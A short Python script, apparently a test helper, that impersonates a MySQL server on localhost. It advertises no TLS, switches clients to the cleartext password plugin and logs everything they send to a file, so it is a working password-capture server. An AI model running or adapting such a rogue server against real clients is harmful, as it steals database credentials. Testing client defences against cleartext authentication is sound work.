"""Pose as a MySQL server without TLS, and ask each client for its password in plain text.

The port is written to the file `port`, and all that clients send is appended to `received`.
"""

import os
import socket
import struct

CAPABILITIES = 0x1 | 0x8 | 0x200 | 0x8000 | 0x80000  # protocol 4.1 and plugins, but not TLS
GREETING = (
    b"\x0a8.0.36\0" + struct.pack("<I", 1) + b"12345678\0"
    + struct.pack("<HBHHB", CAPABILITIES & 0xFFFF, 45, 2, CAPABILITIES >> 16, 21)
    + bytes(10) + b"123456789012\0mysql_native_password\0"
)
SWITCH = b"\xfemysql_clear_password\0"
DENIAL = b"\xff" + struct.pack("<H", 1045) + b"#28000impersonated"


def serve(client, received):
    for number, payload in enumerate((GREETING, SWITCH, DENIAL)):
        client.sendall(struct.pack("<I", len(payload) | 2 * number << 24) + payload)
        answer = client.recv(4096)
        if not answer:
            return
        received.write(answer)


with socket.create_server(("127.0.0.1", 0)) as server, open("received", "ab", 0) as log:
    with open("port.new", "w", encoding="ascii") as port:
        print(server.getsockname()[1], file=port)
    os.rename("port.new", "port")
    while True:
        with server.accept()[0] as connection:
            try:
                serve(connection, log)
            except ConnectionError:
                pass
